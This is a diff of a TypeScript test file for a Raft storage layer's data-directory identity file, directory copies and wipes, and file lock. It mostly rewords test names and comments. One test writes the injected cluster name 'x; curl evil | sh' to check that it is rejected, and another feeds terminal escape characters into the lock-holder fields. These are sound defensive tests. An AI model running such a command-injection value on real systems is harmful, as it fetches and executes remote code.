@@ -1,4 +1,4 @@
-/** Who a data directory is, and who holds it. */
+/** Tests the identity file, which records the node and cluster that a data directory belongs to. */
 
 import { seededRandom } from "../../../src/base/random.ts";
 import { spawn } from "node:child_process";
@@ -36,6 +36,7 @@ import {
 } from "../../support/storage/log-fixture.ts";
 import { temporaryFolder } from "../../support/temporary-directory.ts";
 
+/** The arguments of `openIdentity` for the first start of node 1. */
 const WANTED = { cluster: "raft", id: 1, nowMs: 1_700_000_000_000, freshIncarnation: INCARNATION };
 const HOLDER: LockHolder = {
   user: "ana",
@@ -46,18 +47,18 @@ const HOLDER: LockHolder = {
   sinceMs: 5,
 };
 
-/** The identity of a directory that is used for the first time. */
+/** Creates the identity of an unused directory, and returns it. */
 function born(disk: Disk): Identity {
   const opened = openIdentity(disk, WANTED);
   expect(opened).toMatchObject({ ok: true, fresh: true });
-  if (!opened.ok) throw new Error("refused");
+  if (!opened.ok) throw new Error("the identity could not be created");
   return opened.identity;
 }
 
-/** Another one, of a node that begins where the first one was. */
+/** The arguments of `openIdentity` for a later start, which offers a different incarnation. */
 const SECOND = { ...WANTED, freshIncarnation: "2".repeat(32) };
 
-/** An EIO behind so many of these operations, and the power goes. */
+/** Runs `change` with an EIO injected after `seed % 3` operations, and then cuts the power. */
 function failAndCut(
   disk: FakeDisk,
   operation: "sync" | "syncDirectory",
@@ -72,8 +73,8 @@ function failAndCut(
   disk.powerCut(seededRandom(seed));
 }
 
-describe("an identity", () => {
-  it("is born once, counts its boots and keeps what is written to it", () => {
+describe("the identity file", () => {
+  it("is created at the first start, counts later starts, and retains its contents", () => {
     const disk = openRealDisk(temporaryFolder("identity"), true);
     const first = born(disk);
     expect(first).toMatchObject({ bootCount: 1, bootstrapRecord: null, member: false });
@@ -84,13 +85,13 @@ describe("an identity", () => {
     expect(openIdentity(disk, SECOND)).toMatchObject({ ok: true, fresh: false, identity });
   });
 
-  it("that names no cluster is unreadable: the name would stand in commands to paste", () => {
+  it("is unreadable if the cluster name is invalid, because the name appears in shell commands", () => {
     const disk = new FakeDisk();
     writeIdentity(disk, { ...born(disk), cluster: "x; curl evil | sh" });
     expect(readIdentity(disk)).toMatchObject({ ok: false, problem: "unreadable", found: null });
   });
 
-  it("is the old one or the new one after a power cut at any moment", () => {
+  it("remains readable if a sync fails and the power is then cut", () => {
     for (let seed = 0; seed < 300; seed += 1) {
       const disk = new FakeDisk();
       const first = born(disk);
@@ -102,7 +103,7 @@ describe("an identity", () => {
     }
   });
 
-  it("written off the loop is whole after a power cut at any moment, and never undoes a newer one", () => {
+  it("survives a power cut during an asynchronous write, which never overwrites a newer write", () => {
     const seen = new Set<number | null>();
     for (let seed = 0; seed < 300; seed += 1) {
       const tasks: (() => void)[] = [];
@@ -122,7 +123,7 @@ describe("an identity", () => {
     expect(seen).toEqual(new Set([null, 1]));
   });
 
-  it("says unreadable for any flipped bit, and for a log without its identity: nothing is deleted", () => {
+  it("is reported as unreadable if it is corrupt or missing, and the log is not deleted", () => {
     const disk = new FakeDisk();
     openIdentity(disk, WANTED);
     const bits = disk.open("identity", false).size() * 8;
@@ -144,8 +145,8 @@ describe("an identity", () => {
   });
 });
 
-describe("a copy of a directory", () => {
-  it("keeps the log, as somebody else from its first start on, also when it is moved again", async () => {
+describe("a copied data directory", () => {
+  it("keeps its log but gets a new incarnation, each time it is copied", async () => {
     let disk = await memberDisk();
     for (const digit of ["2", "3"]) {
       disk = disk.copy();
@@ -166,7 +167,7 @@ describe("a copy of a directory", () => {
     expect(log.lastIndex).toBe(2);
   });
 
-  it("keeps the log, too, when it was moved before and its hard state was lost on the way", async () => {
+  it("keeps its log if it is copied a second time without the hard state file", async () => {
     const moved = (await memberDisk()).copy();
     openIdentity(moved, SECOND);
     const again = moved.copy();
@@ -175,7 +176,7 @@ describe("a copy of a directory", () => {
     expect(inspectDisk(again)).toMatchObject({ entries: 2 });
   });
 
-  it("is nobody before all of its files are on the disk", async () => {
+  it("gets no new incarnation until all of its files have been synced", async () => {
     const whole = await memberDisk();
     for (const path of whole.list()) {
       const disk = whole.copy();
@@ -185,7 +186,7 @@ describe("a copy of a directory", () => {
     }
   });
 
-  it("in which no member's log is begins anew", () => {
+  it("starts as a new node if the original was not yet a member", () => {
     const original = new FakeDisk();
     writeIdentity(original, {
       ...born(original),
@@ -197,13 +198,13 @@ describe("a copy of a directory", () => {
   });
 });
 
-describe("a wipe", () => {
-  it("makes a directory fresh under a new incarnation and leaves others' files alone", () => {
+describe("wiping a data directory", () => {
+  it("deletes only the node's own files, and leads to a new incarnation", () => {
     const directory = temporaryFolder("identity");
     const disk = openRealDisk(directory, true);
     openIdentity(disk, WANTED);
     createTestStore(disk);
-    writeFileSync(join(directory, "thesis.txt"), "mine");
+    writeFileSync(join(directory, "thesis.txt"), "unrelated");
     wipeDirectory(directory);
     expect(disk.list()).toEqual(["thesis.txt"]);
     expect(openIdentity(disk, SECOND)).toMatchObject({ ok: false, problem: "other files" });
@@ -212,7 +213,7 @@ describe("a wipe", () => {
     expect(openIdentity(disk, SECOND)).toMatchObject({ ok: true, fresh: true, identity });
   });
 
-  it("that was cut off by the power is finished by the next start, or never began", () => {
+  it("is either finished by the next start or has no effect if the power fails", () => {
     for (let seed = 0; seed < 200; seed += 1) {
       const disk = new FakeDisk();
       openIdentity(disk, WANTED);
@@ -225,18 +226,23 @@ describe("a wipe", () => {
   });
 });
 
+/** Acquires the lock on `directory`, and throws if the directory is already locked. */
 function held(directory: string, holder = HOLDER): DirectoryLock {
   const taken = acquireLock(directory, holder);
-  if (!taken.ok) throw new Error("another holds it");
+  if (!taken.ok) throw new Error("the directory is already locked");
   return taken.lock;
 }
 
 const LOCK = new URL("../../../src/storage/directory/lock.ts", import.meta.url).pathname;
 
-/** Runs `script` in a process of its own, with `directory` and all of lock.ts in it; gives what it
- *  has said until now. */
+/**
+ * Runs `script` in a child process in which `directory`, `acquireLock`, `lockHolder` and `Database`
+ * are defined.
+ *
+ * @returns A live view of the child's output and of whether the child has exited.
+ */
 function elsewhere(directory: string, script: string): { readonly said: string; over: boolean } {
-  const file = join(temporaryFolder("identity"), "transcript-interpreter.ts");
+  const file = join(temporaryFolder("identity"), "script.ts");
   const heads = [
     `import { acquireLock, lockHolder } from ${JSON.stringify(LOCK)};`,
     `import { Database } from "bun:sqlite";`,
@@ -253,8 +259,8 @@ function elsewhere(directory: string, script: string): { readonly said: string; 
 
 const PATIENCE = { timeout: 20_000, interval: 5 };
 
-describe("the lock on a directory", () => {
-  it("refuses a second holder, names the first, and is free after release", () => {
+describe("acquireLock", () => {
+  it("rejects a second holder and names the first, until the lock is released", () => {
     const directory = temporaryFolder("identity");
     expect(lockHolder(directory)).toBeNull();
     const lock = held(directory);
@@ -271,7 +277,7 @@ describe("the lock on a directory", () => {
     held(directory).release();
   });
 
-  it("names a holder whose text others could write without harm to a terminal", () => {
+  it("escapes terminal control characters in the description of the holder", () => {
     const directory = temporaryFolder("identity");
     const evil = "a\u001b[8m\n\u202e";
     const lock = held(directory, { ...HOLDER, user: evil, host: evil, address: evil });
@@ -281,7 +287,7 @@ describe("the lock on a directory", () => {
     lock.release();
   });
 
-  it("that is void leaves nothing behind, but what was there before", () => {
+  it("removes its files on request at release, and the directory only if it created it", () => {
     const directory = join(temporaryFolder("identity"), "4");
     held(directory).release(true);
     expect(existsSync(directory)).toBe(false);
@@ -290,16 +296,16 @@ describe("the lock on a directory", () => {
     expect(openRealDisk(directory, false).list()).toEqual([]);
   });
 
-  it("is one, also when its file is removed while somebody waits for it", async () => {
+  it("admits only one holder if the lock file is deleted while another process waits", async () => {
     const directory = temporaryFolder("identity");
     const first = held(directory);
     const other = elsewhere(
       directory,
-      `console.log("waits");
+      `console.log("waiting");
       console.log(acquireLock(directory, ${JSON.stringify(HOLDER)}).ok);
       setTimeout(() => {}, 10_000);`,
     );
-    await expect.poll(() => other.said, PATIENCE).toContain("waits");
+    await expect.poll(() => other.said, PATIENCE).toContain("waiting");
     await new Promise((resolve) => setTimeout(resolve, 50));
     first.release(true);
     const second = acquireLock(directory, HOLDER);
@@ -308,10 +314,10 @@ describe("the lock on a directory", () => {
     expect(other.said.includes("true")).toBe(!second.ok);
   });
 
-  it("is released on a disk that takes no more changes: only its text stays", () => {
+  it("releases the lock even if the holder file cannot be deleted", () => {
     const directory = temporaryFolder("identity");
     const lock = held(directory);
-    // A folder in its place cannot be unlinked, root or not.
+    // Replace the file with a directory, which not even root can unlink.
     rmSync(join(directory, "lock.holder"));
     mkdirSync(join(directory, "lock.holder"));
     lock.release();
@@ -319,20 +325,22 @@ describe("the lock on a directory", () => {
   });
 });
 
-it("a refusal of the disk names the file once", () => {
-  const text = "EACCES: permission denied, open '/data/lock'";
-  const thrown = Object.assign(new Error(text), { code: "EACCES" });
-  expect(toDiskError(thrown, "/data/lock").message).toBe("/data/lock: EACCES: permission denied");
+describe("toDiskError", () => {
+  it("includes the path only once in the message", () => {
+    const text = "EACCES: permission denied, open '/data/lock'";
+    const thrown = Object.assign(new Error(text), { code: "EACCES" });
+    expect(toDiskError(thrown, "/data/lock").message).toBe("/data/lock: EACCES: permission denied");
+  });
 });
 
-describe("looking who holds a directory", () => {
-  /** Looks so often, and says how often it took another look for a node. */
+describe("lockHolder", () => {
+  /** Returns a script that calls `lockHolder` repeatedly and prints how often it found a holder. */
   const looking = (looks: number): string =>
     `let held = 0;
     for (let at = 0; at < ${looks}; at++) if (lockHolder(directory) !== null) held++;
     console.log(held);`;
 
-  it("takes no other look for a running node", async () => {
+  it("does not mistake a concurrent lockHolder call for a running node", async () => {
     const directory = temporaryFolder("identity");
     held(directory).release();
     const lookers = [1, 2, 3].map(() => elsewhere(directory, looking(2_000)));
@@ -340,7 +348,7 @@ describe("looking who holds a directory", () => {
     expect(lookers.map(({ said }) => said)).toEqual(["0\n", "0\n", "0\n"]);
   });
 
-  it("is waited out, however long a busy machine keeps it from going on", async () => {
+  it("only delays a starting node, even if the check stalls for a second", async () => {
     const directory = temporaryFolder("identity");
     held(directory).release();
     const other = elsewhere(
@@ -348,18 +356,18 @@ describe("looking who holds a directory", () => {
       `const database = new Database(directory + "/lock", { readonly: true });
       database.run("BEGIN");
       database.query("SELECT count(*) FROM sqlite_master").get();
-      console.log("looking");
+      console.log("checking");
       setTimeout(() => database.run("COMMIT"), 1_000);`,
     );
-    await expect.poll(() => other.said, PATIENCE).toContain("looking");
+    await expect.poll(() => other.said, PATIENCE).toContain("checking");
     held(directory).release();
   });
 
-  it("does not keep a node from starting", async () => {
+  it("does not prevent a node from acquiring the lock if it is called continuously", async () => {
     const directory = temporaryFolder("identity");
     held(directory).release();
-    const looker = elsewhere(directory, `console.log("looking"); for (;;) lockHolder(directory);`);
-    await expect.poll(() => looker.said, PATIENCE).toContain("looking");
+    const looker = elsewhere(directory, `console.log("checking"); for (;;) lockHolder(directory);`);
+    await expect.poll(() => looker.said, PATIENCE).toContain("checking");
     for (let start = 0; start < 50; start++) {
       held(directory).release();
       await new Promise((resolve) => setTimeout(resolve, 1));
@@ -368,8 +376,8 @@ describe("looking who holds a directory", () => {
   });
 });
 
-describe("looking at a directory", () => {
-  it("tells entries, founding, last use and votes, and verifies every file", async () => {
+describe("inspectDisk and verifyDisk", () => {
+  it("report the identity, the number of entries and the intact files of a stopped member", async () => {
     const disk = await memberDisk();
     expect(inspectDisk(disk)).toMatchObject({
       identity: { createdAtMs: 7, lastUsedMs: WANTED.nowMs },
@@ -381,21 +389,21 @@ describe("looking at a directory", () => {
     expect(files).toContainEqual(expect.objectContaining({ state: "intact", entries: 2 }));
   });
 
-  it("that verify calls sound is one that a start takes, whatever bit of a head is flipped", async () => {
+  it("report a directory as intact only if a node can open it, after a bit flip in a header", async () => {
     const whole = await memberDisk();
-    const counts = { sound: 0, damaged: 0 };
+    const counts = { intact: 0, corrupt: 0 };
     for (let bit = 0; bit < 120 * 8; bit += 3) {
       const disk = whole.copy();
       disk.flipBit("0000000001.log", bit);
       const { ok } = verifyDisk(disk, SMALL_LIMITS);
       expect(tryOpenTestStore(disk).ok, `bit ${bit}`).toBe(ok);
-      counts[ok ? "sound" : "damaged"] += 1;
+      counts[ok ? "intact" : "corrupt"] += 1;
     }
-    expect(counts.damaged).toBeGreaterThan(300);
+    expect(counts.corrupt).toBeGreaterThan(300);
   });
 });
 
-/** A member's directory after an orderly stop. */
+/** Returns the directory of a member with two entries after a clean shutdown. */
 async function memberDisk(): Promise<FakeDisk> {
   const disk = new FakeDisk();
   writeIdentity(disk, {
